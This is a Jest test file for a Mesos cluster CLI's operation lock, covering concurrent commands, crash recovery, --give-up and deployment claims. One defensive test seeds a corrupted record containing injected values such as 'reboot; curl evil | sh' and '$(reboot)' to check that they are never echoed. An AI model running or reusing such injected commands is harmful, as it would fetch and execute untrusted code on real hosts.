import type { Status } from "../../../cli/commands/status/status";
import type { OperationRecord } from "../../../cli/operation/record";
import {
  AgentScaling,
  ClusterSecurity,
  DefaultSetting,
  MachineAccess,
  MesosAgentPool,
  MesosMasters,
  ZooKeeperEnsemble,
} from "../../../lib";
import { FakeCluster } from "../../fakes/operations/fake-cluster";
import { newNetwork } from "../../support/cluster";
import { deployed } from "../deployed-stack";
import { ADA, after, eventsLike, killAfter, run, withOperatedCluster } from "./operated-cluster";

const HELD_BY_ADA = "ada@laptop has held the lock since 2026-12-28 09:15 UTC for `reboot node-2`";
const CLAIM = { host: "node-3", what: "restart zookeeper", since: ADA.since };

let cluster: FakeCluster;
withOperatedCluster((started) => (cluster = started));

/** Ada's command runs, and renews its lease. */
function startAda(): void {
  const renew = () => cluster.operation.set({ holder: ADA });
  renew();
  cluster.onPause = renew;
}

describe("while a command runs", () => {
  test.each([
    "reboot node-3",
    "reboot node-2",
    "restart zookeeper",
    "drain agents-0001",
    "replace node-3",
    "rotate",
    "drift --repair",
  ])("%s says who holds the cluster, and changes nothing", async (words) => {
    startAda();
    expect(await run(cluster, words)).toMatch(new RegExp(`^exit 1\n[^]*mesos-constructs: ${HELD_BY_ADA}; wait until`));
    expect({ events: cluster.events, record: cluster.operation.record }).toEqual({ events: [], record: { holder: ADA } });
  });

  test("--without-lock still respects a lock that answers", async () => {
    startAda();
    expect(await run(cluster, "reboot node-3 --without-lock")).toMatch(
      new RegExp(`^exit 1\n[^]*mesos-constructs: ${HELD_BY_ADA}`),
    );
  });

  test("status shows it", async () => {
    startAda();
    expect(await run(cluster, "status")).toMatch(new RegExp(`^exit 0\n[^]*\nOperation +${HELD_BY_ADA}\n`));
    const { operations } = JSON.parse((await cluster.run("status", "--json")).stdout);
    expect(operations).toMatchObject([{ state: "running", by: "ada@laptop", since: "2026-12-28T09:15:00.000Z" }]);
  });

  test.each([
    ["reboot agents-0001", "drain agents-0001"],
    ["reboot agents-0001", "reboot agents-0001"],
    ["replace agents-0001", "drain agents-0001"],
    ["reboot node-1", "stop marathon mesos-master on node-1"],
    ["restart zookeeper", "restart zookeeper on node-2"],
  ])("%s changes nothing more if it loses the lock after %s", async (words, event) => {
    after(cluster, event, () => cluster.operation.set({ holder: ADA }));
    expect(await run(cluster, words)).toMatch(/^exit 1\n[^]*this run has lost its lock on the cluster/);
    expect({ last: cluster.events.at(-1), record: cluster.operation.record }).toEqual({ last: event, record: { holder: ADA } });
  });
});

describe("after a crash", () => {
  test("the same command waits for the lease, and finishes the work", async () => {
    await killAfter(cluster, "reboot agents-0001", "reboot agents-0001 agents-0002");
    expect(await run(cluster, "reboot agents-0002 agents-0001")).toMatch(
      /^exit 0\n.*has stopped at agents-0001\. This run continues it\.[^]*waiting up to 90 seconds/,
    );
    expect(cluster.events).toEqual(
      ["agents-0001", "agents-0002"].flatMap((name) => [`drain ${name}`, `reboot ${name}`, `undrain ${name}`]),
    );
    expect(cluster.operation.record).toEqual({});
  });

  test.each(["reboot node-3", "restart zookeeper", "replace node-3", "drain agents-0002"])(
    "%s is refused, however long ago that was",
    async (words) => {
      await killAfter(cluster, "reboot node-2", "reboot node-2");
      cluster.operation.set(cluster.operation.record, 30 * 24 * 3600);
      expect(await run(cluster, words)).toMatch(
        /^exit 1\n[^]*`reboot node-2`, which \S+@\S+ began at .* has stopped at node-2; finish it with .* reboot node-2, or give it up/,
      );
      expect(cluster.events.at(-1)).toBe("reboot node-2");
    },
  );

  test("status shows the operation, and how to end it", async () => {
    await killAfter(cluster, "reboot node-2", "reboot --all");
    cluster.operation.set(cluster.operation.record, 3600);
    expect(await run(cluster, "status")).toMatch(
      /\nwarning: operation: `reboot --all`, .* has stopped at node-2\n +finish it with npx --no-install mesos-constructs reboot --all, or/,
    );
  });

  test("status advises the operation for the services that it has stopped, and for no others", async () => {
    await killAfter(cluster, "stop marathon mesos-master on node-1", "reboot node-1");
    cluster.machine("agents-0002").agent = "inactive";
    const adviceFor = async (hostname: string) => {
      const { problems }: Status = JSON.parse((await cluster.run("status", "--json")).stdout);
      return problems.find(({ machines }) => machines.includes(hostname))?.next;
    };
    expect(await adviceFor("node-1")).toMatch(/^`reboot node-1` is working there, so wait with .* status --wait$/);
    cluster.operation.set(cluster.operation.record, 3600);
    expect(await adviceFor("node-1")).toMatch(
      /^first finish the operation that has stopped there: .* reboot node-1; if that fails: /,
    );
    expect(await adviceFor("agents-0002")).toMatch(/^first repair node-1, /);
  });

  test("status advises only the operation for an agent that it has drained", async () => {
    await killAfter(cluster, "drain agents-0001", "reboot agents-0001");
    cluster.operation.set(cluster.operation.record, 3600);
    expect(await run(cluster, "status")).toMatch(/the agent is drained\n +first finish the operation .* reboot agents-0001\n/);
  });

  test("a different command can repair a broken machine, and leaves the operation to its own command", async () => {
    await killAfter(cluster, "reboot node-2", "reboot node-2 node-3");
    cluster.machine("node-2").power = "stopped";
    expect(await run(cluster, "replace node-2")).toMatch(/^exit 0\n.*After this run, finish it with .* reboot node-2 node-3/);
    expect(cluster.operation.record).toMatchObject({ operation: { command: "reboot node-2 node-3" } });
    expect(await run(cluster, "reboot node-2 node-3")).toMatch(/^exit 0/);
    expect(eventsLike(cluster, /^reboot node-3/)).toHaveLength(1);
  });

  test("a repair of one service does not forget the others that the operation has stopped", async () => {
    await killAfter(cluster, "stop marathon mesos-master zookeeper on node-2", "replace node-2");
    expect(await run(cluster, "restart zookeeper node-2")).toMatch(/^exit 0/);
    expect(await run(cluster, "replace")).toMatch(/^exit 0\n.*its remaining machines need a new run/);
    expect([...cluster.machine("node-2").stopped]).toEqual([]);
  });

  test.each([
    ["replace agents-0001..agents-0004", "replace node-2"],
    ["drain agents-0001..agents-0004", "drain agents-0003"],
  ])("%s is not ended by %s", async (first, second) => {
    await killAfter(cluster, "drain agents-0001", first);
    expect(await run(cluster, second)).toMatch(/^exit 1\n[^]*a different operation is unfinished/);
    expect(cluster.operation.record.operation?.command).toBe(first);
  });

  test("a refused plan leaves no operation", async () => {
    cluster.operation.beforeCall = (isWrite) => isWrite && cluster.machine("node-3").broken.add("mesos-master");
    expect(await run(cluster, "reboot node-2")).toMatch(/^exit 1\n[^]*would cost the quorum/);
    expect(cluster.operation.record).toEqual({});
  });
});

describe("--give-up", () => {
  test("lists what the operation leaves behind, and lets other commands run", async () => {
    cluster.applications["/web"] = { healthy: 4, wanted: 4 };
    await killAfter(cluster, "drain agents-0001", "reboot agents-0001");
    cluster.operation.set(cluster.operation.record, 3600);
    cluster.applications["/web"].healthy = 3;
    expect((await cluster.run("reboot", "--give-up")).status).toBe(1);
    expect(cluster.operation.record.operation).toBeDefined();
    const output = await run(cluster, "reboot agents-0001 --give-up");
    expect(output).toMatch(/^exit 0\n[^]*agents-0001 can be drained, .* drain --undo agents-0001\n/);
    expect(output).toContain("treat this as the baseline: application /web: 3 of 4 instances are healthy");
    expect(cluster.events).toEqual(["drain agents-0001"]);
    expect(await run(cluster, "restart zookeeper")).toMatch(/^exit 0/);
  });

  test("ends only an operation of its own command", async () => {
    expect(await run(cluster, "replace --give-up")).toBe("exit 0\nNo operation is unfinished.\n");
    await killAfter(cluster, "reboot node-2", "reboot node-2");
    expect(await run(cluster, "replace --give-up")).toMatch(/^exit 1\n.*belongs to `reboot node-2`, not to replace/);
  });
});

describe("a deployment", () => {
  test("keeps commands out while it has a claim, and status shows it", async () => {
    const text = "a deployment has held the lock since 2026-12-28 09:15 UTC to restart zookeeper (on node-3)";
    cluster.operation.claims = [CLAIM];
    expect(await run(cluster, "reboot node-2")).toContain(`exit 1\nmesos-constructs: ${text}`);
    expect(await run(cluster, "status")).toContain(text);
    expect(cluster.events).toEqual([]);
  });

  test("that has claimed a voter just before the lock makes the command wait, and read the cluster again", async () => {
    const { operation } = cluster;
    let writes = 0;
    operation.beforeCall = (isWrite) => {
      writes += Number(isWrite);
      operation.claims = writes === 1 ? [CLAIM] : [];
      // The update fails between the command's reading and its next write.
      if (writes === 2) {
        cluster.machine("node-3").broken.add("mesos-master");
      }
    };
    expect(await run(cluster, "restart mesos-master node-2")).toMatch(/^exit 1\n[^]*would cost the quorum/);
    expect(cluster.events).toEqual([]);
  });

  test("keeps the agents that it has drained, and no other agent is drained meanwhile", async () => {
    cluster.machine("agents-0001").agent = "drained";
    expect(await run(cluster, "reboot agents-0001")).toMatch(/^exit 0/);
    expect(await run(cluster, "reboot agents-0002")).toMatch(/^exit 1\n[^]*cannot drain agents-0002 while a deployment/);
    expect({ events: cluster.events, agent: cluster.machine("agents-0001").agent }).toEqual({
      events: ["reboot agents-0001"],
      agent: "drained",
    });
  });

  /** The deployment takes its claim while the user reads the plan, drains an agent a moment later, and releases the claim. */
  function drainJustAfterTheLock(hostname: string): void {
    const { operation } = cluster;
    operation.beforeCall = (isWrite) => {
      if (isWrite) {
        operation.beforeCall = () => undefined;
        operation.claims = [CLAIM];
      }
    };
    cluster.onPause = () => {
      cluster.onPause = () => undefined;
      cluster.machine(hostname).agent = "drained";
      operation.claims = [];
    };
  }

  test.each(["reboot agents-0001", "restart docker agents-0001"])(
    "keeps an agent that it drains while %s waits",
    async (words) => {
      drainJustAfterTheLock("agents-0001");
      expect(await run(cluster, words)).toMatch(/^exit 0/);
      expect(cluster.machine("agents-0001").agent).toBe("drained");
    },
  );

  test("is not blocked by a command that has only waited for it", async () => {
    drainJustAfterTheLock("agents-0001");
    expect(await run(cluster, "reboot agents-0003")).toMatch(/^exit 1\n[^]*cannot drain agents-0003/);
    expect({ events: cluster.events, record: cluster.operation.record }).toEqual({ events: [], record: {} });
  });

  test("passes the lock only while the command itself runs update steps", async () => {
    const allowed: string[] = [];
    cluster.onEvent = (event) => void (cluster.operation.record.holder?.allowsUpdates && allowed.push(event));
    await run(cluster, "replace node-2");
    expect(allowed).toEqual(["update"]);
  });
});

describe("if the record does not answer", () => {
  test("a command changes nothing in a cluster that has its quorum", async () => {
    cluster.operation.beforeCall = () => {
      throw new Error("Connection timed out");
    };
    expect(await run(cluster, "reboot node-2")).toMatch(/^exit 1\n[^]*for the lock in ZooKeeper: node-\d: Connection timed out/);
    expect(cluster.events).toEqual([]);
    expect(await run(cluster, "status")).toContain("the running operation: not checked");
    expect(await run(cluster, "reboot node-2 --without-lock")).toMatch(/^exit 0/);
  });

  test("a command repairs a lost quorum, and takes the lock as soon as that is back", async () => {
    const isLocked: boolean[] = [];
    ["node-2", "node-3"].forEach((name) => cluster.machine(name).stopped.add("zookeeper"));
    cluster.onEvent = () => void isLocked.push(cluster.operation.record.holder !== undefined);
    expect(await run(cluster, "restart zookeeper")).toMatch(/^exit 0/);
    expect(isLocked).toEqual([false, true, true]);
  });

  test("such a repair ends with the broken machines if the record then has a different operation", async () => {
    await killAfter(cluster, "drain agents-0001", "reboot agents-0001");
    const { operation } = cluster.operation.record;
    ["node-2", "node-3"].forEach((name) => cluster.machine(name).stopped.add("zookeeper"));
    expect(await run(cluster, "restart zookeeper")).toMatch(/^exit 1\n[^]*a different operation is unfinished/);
    expect(cluster.events.slice(1)).toEqual(["restart zookeeper on node-2", "restart zookeeper on node-3"]);
    expect(cluster.operation.record.operation).toMatchObject({
      id: operation?.id,
      step: operation?.step,
      drained: operation?.drained,
    });
  });
});

test.each<unknown>([
  { holder: 5, operation: [] },
  { operation: { command: "reboot; curl evil | sh", by: { a: 1 }, since: 1e99, step: [null, 3], drained: "x", id: "$(reboot)" } },
  { operation: { command: "reboot", request: "x", baseline: { instances: { a: null }, flawed: 4 }, progress: { replace: [1] } } },
])("a record that a task has written crashes no command, and puts no words into its advice (%#)", async (record) => {
  cluster.operation.set(record as OperationRecord, 3600);
  expect(await run(cluster, "status")).toMatch(/^exit 0\n(?![^]*evil)/);
  expect(await run(cluster, "reboot --give-up")).toMatch(/^exit 0\n(?![^]*evil)/);
  expect(await run(cluster, "reboot node-2")).toMatch(/^exit 0/);
});

describe("in other layouts", () => {
  afterEach(() => cluster.deploy(deployed()));

  test("masters and a ZooKeeper on different machines share one lock", async () => {
    cluster.deploy((stack) => {
      const access = MachineAccess.ssh({ strictHostKeyChecking: false });
      new MesosMasters(stack, "Masters", {
        zooKeeper: new ZooKeeperEnsemble(stack, "Zk", { network: newNetwork(stack), access }),
        access,
        security: ClusterSecurity.open(),
      });
    });
    const masters = cluster.machines.filter(({ checks }) => checks.some(({ kind }) => kind === "mesos-master"));
    await killAfter(cluster, "restart zookeeper on zk-2", "restart zookeeper");
    masters.forEach((master) => (master.isReachable = false));
    cluster.operation.set(cluster.operation.record, 3600);
    expect(await run(cluster, "restart zookeeper --give-up")).toMatch(/^exit 0\n[^]*Gave up/);
  });

  test("without access to a voter, a file has the record", async () => {
    const ignoreDefaults = [DefaultSetting.ACCESS];
    cluster.deploy((stack) => {
      const masters = new MesosMasters(stack, "Masters", {
        zooKeeper: new ZooKeeperEnsemble(stack, "Zk", { network: newNetwork(stack), ignoreDefaults }),
        ignoreDefaults,
        security: ClusterSecurity.open(),
      });
      new MesosAgentPool(stack, "Workers", {
        masters,
        scaling: AgentScaling.between(2, 3),
        access: MachineAccess.ssh({ strictHostKeyChecking: false }),
      });
    });
    await killAfter(cluster, "terminate ip-10-0-1-1", "replace ip-10-0-1-1");
    cluster.onPause = () => cluster.group.advance();
    expect(await run(cluster, "replace ip-10-0-1-1")).toMatch(/^exit 0\n.*has stopped at ip-10-0-1-1\. This run continues it/);
    expect(cluster.operation.version).toBe(-1);
  });
});
